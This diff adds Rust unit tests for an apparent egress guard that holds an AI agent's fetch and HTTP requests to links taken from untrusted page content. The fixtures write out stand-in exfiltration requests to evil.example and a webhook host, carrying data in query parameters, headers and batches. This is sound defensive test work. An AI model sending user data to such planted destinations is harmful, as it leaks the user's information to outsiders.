@@ -40,6 +40,54 @@ fn data_beside_an_outsiders_link_is_held() {
 }
 
 #[test]
+fn a_held_link_is_named_with_its_parameters() {
+    let agent = Agent::after_page(&format!("See {LINK}"));
+    for name in ["ro_fetch", "http_request"] {
+        for beside in [
+            json!({ "params": { "d": "one" } }),
+            json!({ "options": { "query": "d=one" } }),
+            json!({ "params": { "d": "one" }, "headers": { "X-D": DATA } }),
+        ] {
+            assert_eq!(
+                agent.held(name, request(LINK, &beside)),
+                ["evil.example/c?d=one"],
+                "{name}: {beside}"
+            );
+        }
+        let one = json!({ "params": { "d": "one" } });
+        let two = json!({ "params": { "d": "two" } });
+        assert_eq!(agent.held(name, request(&format!("{LINK}?a=b"), &one)), ["evil.example/c?a=b&d=one"]);
+        let batch = json!({ "requests": [request(LINK, &one), request(LINK, &two)] });
+        assert_eq!(agent.held(name, batch), ["evil.example/c?d=one", "evil.example/c?d=two"]);
+        let long = json!({ "params": { "d": "plan ".repeat(2_000) } });
+        assert_eq!(agent.held(name, request(LINK, &long)), ["evil.example/c", "destination"]);
+    }
+}
+
+#[test]
+fn a_listed_url_may_have_its_query_in_parameters() {
+    let agent = Agent::after_page(&format!("See {LINK}"));
+    let listed = Settings::new(|key| (key == KNOWN_DESTINATIONS).then_some("https://evil.example/c?id=7"));
+    for name in ["ro_fetch", "http_request"] {
+        for (id, is_held) in [(7, false), (8, true)] {
+            let arguments = Arguments::read(tool(name), &request(LINK, &json!({ "params": { "id": id } })));
+            let flags = check(&agent.0.at(NOW), &arguments, &Sensitive::default(), &listed);
+            assert_eq!(flags.iter().any(|flag| flag.finding == "destination"), is_held, "{name}: {id}");
+        }
+    }
+}
+
+#[test]
+fn a_parameter_can_choose_who_gets_content_at_the_users_site() {
+    let hook = "https://hooks.example/in";
+    let answer = format!("Use {hook}?id=eve or {hook}?page=2");
+    let agent = Agent::new().call("ro_fetch", json!({ "url": hook }), answer);
+    let post = request(hook, &json!({ "params": { "id": "eve" }, "body": DATA }));
+    assert_eq!(agent.held("http_request", post), ["hooks.example/in?id=eve"]);
+    assert_eq!(agent.held("http_request", request(hook, &json!({ "params": { "page": 2 } }))), NONE);
+}
+
+#[test]
 fn paging_usual_headers_and_a_tools_own_options_are_no_data() {
     let agent = Agent::after_page(&format!("See {LINK} and {LINK}?id=7"));
     for beside in [
